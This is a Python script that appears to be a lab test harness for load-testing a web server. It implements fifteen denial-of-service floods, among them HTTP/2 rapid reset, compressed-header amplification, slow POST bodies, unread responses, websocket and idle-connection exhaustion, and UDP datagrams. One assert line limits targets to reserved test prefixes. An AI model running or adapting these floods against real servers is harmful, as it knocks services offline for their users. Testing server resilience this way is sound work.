"""Floods a port of the test Internet at 1 Mbit/s: `internet_flood.py KIND ADDRESS PORT HOST SOURCE...`.

It prints a line when it has tried all its connections, and its counts as JSON when its standard input ends.
Connections use the source addresses in turn. It refuses any target outside the test Internet's prefixes.
On port 443 it speaks HTTP/2 wherever the server agrees, and otherwise HTTP/1.1.

Source: RFC 9113 and RFC 7541.
"""

from __future__ import annotations

import asyncio
import contextlib
import itertools
import json
import resource
import socket
import ssl
import sys
import time
from collections import Counter
from typing import NamedTuple

TARGET_PREFIXES = ("192.88.99.", "3ffe:1:")
BYTES_PER_S = 125_000
PACKET_BYTES = 52
TCP_HANDSHAKE_BYTES = 170
TLS_HANDSHAKE_BYTES = 700
DURATION_MAX_S = 600.0
STREAMS = 250
"""The most concurrent requests that Caddy allows on a connection."""
PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
HEADERS = 1
RESET = 3
SETTINGS = 4
GOAWAY = 7
END_STREAM = 1
END_HEADERS = 4
NO_WINDOW = b"\0\4\0\0\0\0"
"""The setting that allows the server to send no byte of any response's body."""
STORED_HEADER = b"\x40\x01x\x7f\x88\x1d" + b"a" * 3847
"""A header that fits into the table of compressed headers beside the host."""
REPEATED_HEADER = b"\xbe"
"""The byte that repeats the stored header."""


class Flood(NamedTuple):
    """What each of `connections` does. A connection that ends is replaced.

    Attributes:
        request: A method and a path. A POST never sends its body, and no response's body is read.
        header_copies: How often each request repeats a header of almost 4 kB.
        is_reset: Whether requests are canceled and replaced for as long as the connection lasts.
        payload: What to send over and over in place of HTTP.
        hold_s: How long a connection stays open.
    """

    connections: int
    request: str = ""
    header_copies: int = 0
    is_reset: bool = False
    is_websocket: bool = False
    payload: bytes = b""
    is_udp: bool = False
    hold_s: float = DURATION_MAX_S


FLOODS = {
    "open-requests": Flood(30, "POST /"),
    "repeated-headers": Flood(30, "POST /", header_copies=120),
    "large-headers": Flood(600, "POST /", header_copies=7),
    "slow-bodies": Flood(1500, "POST /"),
    "unread-pages": Flood(600, "GET /200000"),
    "unread-downloads": Flood(600, "GET /90000000"),
    "unread-events": Flood(600, "GET /90000001"),
    "unread-websockets": Flood(600, "GET /90000001", is_websocket=True),
    "abandoned-downloads": Flood(30, "GET /90000000", hold_s=0.5),
    "rapid-reset": Flood(30, "GET /1", is_reset=True),
    "websockets": Flood(1500, "GET /1", is_websocket=True),
    "handshakes": Flood(30, hold_s=0),
    "idle-connections": Flood(3000),
    "unread-bytes": Flood(300, payload=b"GET /90000000 HTTP/1.1\r\n\r\n"),
    "datagrams": Flood(1000, payload=b"x", is_udp=True, hold_s=1),
}


def make_frame(kind: int, flags: int, stream: int, payload: bytes) -> bytes:
    return len(payload).to_bytes(3) + bytes((kind, flags)) + stream.to_bytes(4) + payload


def encode_http2(flood: Flood, host: str, stream: int) -> bytes:
    """Return the frame of a request. The first one on a connection stores the headers that others repeat."""
    method, path = flood.request.encode().split()
    block = (b"\x82" if method == b"GET" else b"\x83") + b"\x87\x04" + bytes((len(path),)) + path
    if stream == 1:
        block += b"\x41" + bytes((len(host),)) + host.encode()
        if flood.header_copies:
            block += STORED_HEADER
    else:
        block += (b"\xbf" if flood.header_copies else b"\xbe") + REPEATED_HEADER * flood.header_copies
    return make_frame(HEADERS, END_HEADERS | (END_STREAM if method == b"GET" else 0), stream, block)


def encode_http1(flood: Flood, host: str) -> bytes:
    lines = [f"{flood.request} HTTP/1.1", f"Host: {host}"]
    if flood.is_websocket:
        lines += ["Connection: Upgrade", "Upgrade: websocket"]
    if flood.request.startswith("POST"):
        lines.append("Content-Length: 1000000")
    request = "\r\n".join([*lines, "", ""]).encode()
    return request if flood.is_websocket or flood.request.startswith("POST") else request * 5


class Attacker:
    """Runs one flood, and counts its `attempts`, `connections`, `requests` and `bytes`."""

    def __init__(self, flood: Flood, address: str, port: int, host: str, sources: list[str]) -> None:
        self.counts: Counter[str] = Counter()
        self.has_ramped_up = asyncio.Event()
        self._flood = flood
        self._target = (address, port)
        self._host = host
        self._sources = itertools.cycle(sources)
        self._due_s = 0.0
        self._opening = asyncio.Lock()
        self._context = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
        self._context.check_hostname = False
        self._context.verify_mode = ssl.CERT_NONE
        self._context.set_alpn_protocols(["http/1.1"] if flood.is_websocket else ["h2", "http/1.1"])

    async def keep_connection(self) -> None:
        while True:
            with contextlib.suppress(OSError):  # The server refuses and closes connections.
                await (self._send_datagrams() if self._flood.is_udp else self._connect())

    def _count_attempt(self) -> None:
        self.counts["attempts"] += 1
        if self.counts["attempts"] >= self._flood.connections:
            self.has_ramped_up.set()

    async def _pace(self, size_bytes: int) -> None:
        now = time.monotonic()
        self._due_s = max(self._due_s, now - 0.05) + size_bytes / BYTES_PER_S
        await asyncio.sleep(self._due_s - now)
        self.counts["bytes"] += size_bytes

    async def _send(self, writer: asyncio.StreamWriter, data: bytes, requests: int) -> None:
        await self._pace(PACKET_BYTES + len(data))
        await writer.drain()
        writer.write(data)
        self.counts["requests"] += requests

    async def _send_datagrams(self) -> None:
        self._count_attempt()
        with socket.socket(type=socket.SOCK_DGRAM) as udp:
            self.counts["connections"] += 1
            async with asyncio.timeout(self._flood.hold_s):
                while True:
                    await self._pace(28 + len(self._flood.payload))
                    udp.sendto(self._flood.payload, self._target)
                    self.counts["requests"] += 1

    async def _connect(self) -> None:
        flood = self._flood
        is_tls = self._target[1] == 443
        async with self._opening:  # Otherwise all handshakes would come before the first request.
            await self._pace(TCP_HANDSHAKE_BYTES + (TLS_HANDSHAKE_BYTES if is_tls else 0))
        self._count_attempt()
        tls = {"ssl": self._context, "server_hostname": self._host} if is_tls else {}
        reader, writer = await asyncio.open_connection(
            *self._target, local_addr=(next(self._sources), 0), limit=4096, **tls
        )
        self.counts["connections"] += 1
        try:
            is_http2 = is_tls and writer.get_extra_info("ssl_object").selected_alpn_protocol() == "h2"
            if flood.request and is_http2:
                await self._send_http2(writer)
            elif flood.request:
                await self._send(writer, encode_http1(flood, self._host), 1)
            async with asyncio.timeout(0.01 if flood.is_reset else flood.hold_s):
                while flood.payload:
                    await self._send(writer, flood.payload, 1)
                # Reading a GET's connection would take the response.
                await (asyncio.Event().wait() if flood.request.startswith("GET") else reader.read())
        finally:
            writer.transport.abort()

    async def _send_http2(self, writer: asyncio.StreamWriter) -> None:
        data = PREFACE + make_frame(SETTINGS, 0, 0, NO_WINDOW) + make_frame(SETTINGS, 1, 0, b"")
        for first in itertools.count(1, 2 * STREAMS):
            streams = range(first, first + 2 * STREAMS, 2)
            data += b"".join(encode_http2(self._flood, self._host, stream) for stream in streams)
            await self._send(writer, data, STREAMS)
            if not self._flood.is_reset:
                return
            data = b"".join(make_frame(RESET, 0, stream, b"\0\0\0\x08") for stream in streams)


async def main(kind: str, address: str, port: str, host: str, *sources: str) -> None:
    assert address.startswith(TARGET_PREFIXES), "only the test Internet may be flooded"
    resource.setrlimit(resource.RLIMIT_NOFILE, (resource.getrlimit(resource.RLIMIT_NOFILE)[1],) * 2)
    attacker = Attacker(FLOODS[kind], address, int(port), host, list(sources))
    tasks = [asyncio.create_task(attacker.keep_connection()) for _ in range(FLOODS[kind].connections)]
    await attacker.has_ramped_up.wait()
    print(flush=True)
    await asyncio.wait_for(asyncio.to_thread(sys.stdin.read), DURATION_MAX_S)
    for task in filter(asyncio.Task.done, tasks):
        task.result()
    print(json.dumps(attacker.counts), flush=True)


if __name__ == "__main__":
    asyncio.run(main(*sys.argv[1:]))
